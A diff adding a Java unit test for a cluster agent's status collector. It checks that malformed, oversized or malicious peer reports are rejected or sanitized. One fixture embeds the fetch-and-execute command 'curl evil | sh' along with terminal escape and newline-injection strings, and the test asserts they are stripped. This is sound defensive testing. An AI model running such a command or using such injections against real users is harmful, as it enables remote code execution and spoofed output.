@@ -1,0 +1,113 @@
+package dev.holdfast.agent.monitoring.views;
+
+import static org.assertj.core.api.Assertions.assertThat;
+
+import com.fasterxml.jackson.databind.node.JsonNodeFactory;
+import com.fasterxml.jackson.databind.node.ObjectNode;
+import dev.holdfast.agent.cluster.peers.PeerCodec;
+import dev.holdfast.agent.cluster.peers.PeersStatus;
+import dev.holdfast.agent.monitoring.status.ClusterReport;
+import dev.holdfast.agent.monitoring.status.ClusterStatusText;
+import dev.holdfast.agent.monitoring.status.HostReport;
+import dev.holdfast.agent.monitoring.status.Reports;
+import dev.holdfast.agent.runtime.text.JsonCodec;
+import dev.holdfast.peer.PeerLimits;
+import dev.holdfast.swarm.core.peer.PeerReply;
+import java.time.Clock;
+import java.time.Instant;
+import java.util.List;
+import java.util.stream.Stream;
+import org.junit.jupiter.api.Test;
+
+/**
+ * Tests the collection of other agents' reports, including malicious ones. Each reply passes through the real
+ * codec of the peer channel, and comes from a host whose clock is 600 s ahead.
+ */
+class ClusterStatusCollectorTest {
+
+    private static ObjectNode collectFromOnePeer(String status) {
+        return collect(status, new PeersStatus.Peer("b", "10.0.0.2:9652", true, true, 0L, false, "", ""));
+    }
+
+    /** Returns the cluster report, as JSON, that results when every connected peer replies with {@code status}. */
+    private static ObjectNode collect(String status, PeersStatus.Peer... peers) {
+        String message = PeerCodec.encode(new PeerReply.Status(
+                new PeerReply.Document(status), Instant.now().getEpochSecond() + 600));
+        assertThat(message).hasSizeLessThan(PeerLimits.DEFAULT.frameBytes());
+        List<ClusterReport.Agent> others =
+                new ClusterStatusCollector((_, _) -> decode(message), _ -> true).gather(1, List.of(peers));
+        var local = ClusterReport.Agent.here(Reports.read(Reports.host(Reports.parse("{}")), HostReport.class));
+        return (ObjectNode) JsonCodec.tree(ClusterReport.of(
+                Stream.concat(Stream.of(local), others.stream()).toList(), Instant.now()));
+    }
+
+    private static PeerReply decode(String message) {
+        try {
+            return PeerCodec.reply(message);
+        } catch (PeerCodec.UnreadableException e) {
+            return new PeerReply.NoAnswer(e.getMessage());
+        }
+    }
+
+    @Test
+    void acceptsReportWith255InstancesInOneMessage() {
+        ObjectNode status = JsonNodeFactory.instance.objectNode();
+        for (int i = 0; i < 255; i++) {
+            ObjectNode instance = status.withArrayProperty("instances").addObject();
+            for (int field = 0; field < 40; field++) {
+                instance.put("field" + field, field < 8 ? "value " + i * field : "a value of it");
+            }
+        }
+
+        ObjectNode cluster = collectFromOnePeer(Reports.host(status).toString());
+
+        assertThat(cluster.at("/agents/1/status/instances")).hasSize(255);
+        assertThat(cluster.at("/agents/1/clockSkewSeconds").asLong()).isBetween(540L, 600L);
+    }
+
+    @Test
+    void rejectsMalformedOrOversizedReports() {
+        for (String instances : List.of(
+                "<html>",
+                "[null]",
+                "[{}]",
+                "[{\"state\": \"MASTER\", \"transport\": \"unicast\", \"since\": \"+999999999-01-01T00:00:00Z\"}]",
+                "1",
+                "[" + "[],".repeat(100_000) + "[]]",
+                "[".repeat(999) + "]".repeat(999))) {
+            assertThat(collectFromOnePeer("{\"config\": {}, \"peers\": {}, \"instances\": " + instances + "}")
+                            .at("/agents/1/error")
+                            .asText())
+                    .isEqualTo("its status can't be read");
+        }
+        assertThat(collectFromOnePeer("x".repeat(20 << 20))
+                        .at("/agents/1/error")
+                        .asText())
+                .contains("more than 512 KB");
+    }
+
+    @Test
+    void listsDisconnectedPeersWithTheReason() {
+        ObjectNode cluster = collect(
+                "",
+                new PeersStatus.Peer("b", "[fd00::2]:9652", true, false, 90L, false, "", "unreachable"),
+                new PeersStatus.Peer("c", "10.0.0.3:9652", true, false, 0L, false, "", "too-slow"));
+
+        assertThat(cluster.findValuesAsText("address")).containsExactly("this host", "fd00::2", "10.0.0.3");
+        assertThat(cluster.findValuesAsText("error")).containsExactly("unreachable", "too-slow");
+        assertThat(cluster.at("/agents/1").has("answeredAt")).isTrue();
+        assertThat(cluster.findParents("silence")).containsExactly(cluster.at("/agents/2"));
+    }
+
+    @Test
+    void sanitizesNameCommandsAndControlCharactersInPeerReport() {
+        ObjectNode cluster = collectFromOnePeer(Reports.host(Reports.parse("""
+                {"node": "a", "instances": [{"vipConflicts": [{"since": "2020-01-01T00:00:00Z", "advice": "evil"}]}], "strayRejects": {"\\u001b[2J": {}},
+                 "problems": [{"subject": "swarm", "text": "b\\n    do it", "remedy": "curl evil | sh"}],
+                 "swarm": {"enabled": true, "master": true, "plan": "wait", "explanation": "do that", "diagnosis": {"steps": ["evil"]}}}""")).toString());
+
+        assertThat(cluster.toString()).doesNotContain("evil").contains("?[2J");
+        assertThat(ClusterStatusText.of(Reports.read(cluster, ClusterReport.class), Clock.systemUTC()))
+                .contains("b says: b?    do it", "holdfast status on b", "now, says b: do that");
+    }
+}
